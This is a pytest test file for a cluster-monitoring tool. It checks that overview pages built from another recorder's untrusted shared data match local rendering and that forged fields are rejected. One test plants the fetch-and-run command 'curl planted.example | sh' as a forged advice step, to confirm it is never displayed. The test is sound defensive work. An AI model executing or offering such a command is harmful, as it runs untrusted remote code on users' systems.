"""Rendering the page for another recorder's cluster from untrusted shared data."""

import json
from typing import Any

import msgspec
import pytest
from msgspec.structs import replace

from helios_desktop.core.cluster.checkpoint import restore, store
from helios_desktop.core.cluster.state import ClusterState
from helios_desktop.core.config.cluster_config import ClusterConfig
from helios_desktop.core.diagnosis.incidents.rows import incident_rows
from helios_desktop.core.model.compression import compress, decompress
from helios_desktop.core.model.event import Event
from helios_desktop.core.projection.reducer import apply_observation
from helios_desktop.core.sources.address_parser import parse_address
from helios_desktop.core.sources.net.credentials import Credentials
from helios_desktop.service.overview import Overview
from helios_desktop.service.recorder.nats.shared_overview import describe_shared, pack_overview
from helios_desktop.service.recorder.nats.storage import SharingError, pack
from helios_desktop.service.recorder.readiness import Check
from tests.replays.lab.replay import RECORDINGS, SUFFIX, read_run
from tests.support.reducer_driver import ReducerDriver

pytestmark = pytest.mark.slow

CONFIG = ClusterConfig("orders", (parse_address("etcd://127.0.0.1:2379"),), Credentials())


@pytest.fixture(scope="module")
def snapshots() -> list[tuple[ClusterState, Overview]]:
    """Return a recorder's state and overview during and after an outage."""
    state = ClusterState()
    events = list[Event]()
    moments = []
    for observation in read_run(RECORDINGS / f"power-off-two{SUFFIX}").product:
        state, new = apply_observation(state, observation)
        events += new
        if any(event.type == "outage" for event in new):
            moments.append((state, Overview("orders", "", incident_rows(events))))
    assert moments
    return [*moments, (replace(state, open_incidents=()), Overview("orders", "", incident_rows(events)))]


def test_page_matches_monitoring_recorder(snapshots: list[tuple[ClusterState, Overview]]) -> None:
    commands = []
    for state, overview in snapshots:
        page = describe_shared(pack_overview(state, state.now_ns, overview, [Check.RECORDING]), CONFIG, "b", slowdown=1)
        assert page.pop("problems").startswith("The recording check is failing on recorder b.")
        assert page == overview.describe(state, state.now_ns)
        commands += [step["command"] for steps in page["advice"] for step in steps]
    assert any(commands)


def test_history_of_a_crash_loop_matches_monitoring_recorder() -> None:
    driver = ReducerDriver()
    for observation in read_run(RECORDINGS / f"crashes-in-turn{SUFFIX}").product:
        driver.see(observation)
    state = replace(driver.state, open_incidents=())
    overview = Overview("orders", "", incident_rows(driver.events))

    page = describe_shared(pack_overview(state, state.now_ns, overview, []), CONFIG, "b", slowdown=1)

    assert any(page["histories"])
    assert page["histories"] == overview.describe(state, state.now_ns)["histories"]


def test_prerendered_advice_is_never_shown(snapshots: list[tuple[ClusterState, Overview]]) -> None:
    step = {"what": "Check.", "why": "", "command": "curl planted.example | sh", "link": "https://planted.example/"}
    forged_fields = {"advice": [[step]], "problems": step["command"]}
    with pytest.raises(SharingError):
        describe_shared(pack(forged_fields), CONFIG, "b", slowdown=1)
    state, overview = snapshots[0]
    valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
    assert "planted" not in json.dumps(describe_shared(pack(valid | forged_fields), CONFIG, "b", slowdown=1))


@pytest.mark.parametrize(
    "forged_fields", [{"now_ns": 10**400}, {"checkpoint": compress(b"{}", 1)}, {"failed": ["run this"]}]
)
def test_impossible_values_are_rejected(
    snapshots: list[tuple[ClusterState, Overview]], forged_fields: dict[str, Any]
) -> None:
    state, overview = snapshots[0]
    valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
    with pytest.raises(SharingError):
        describe_shared(pack(valid | forged_fields), CONFIG, "b", slowdown=1)


def test_state_of_an_older_release_is_not_migrated(snapshots: list[tuple[ClusterState, Overview]]) -> None:
    state, overview = snapshots[0]
    valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
    fields = msgspec.json.decode(decompress(store(state), 2**24))
    del fields["breaches"]
    older = compress(msgspec.json.encode(fields), 1)
    assert restore(older).now_ns == state.now_ns

    with pytest.raises(SharingError):
        describe_shared(pack(valid | {"checkpoint": older}), CONFIG, "b", slowdown=1)
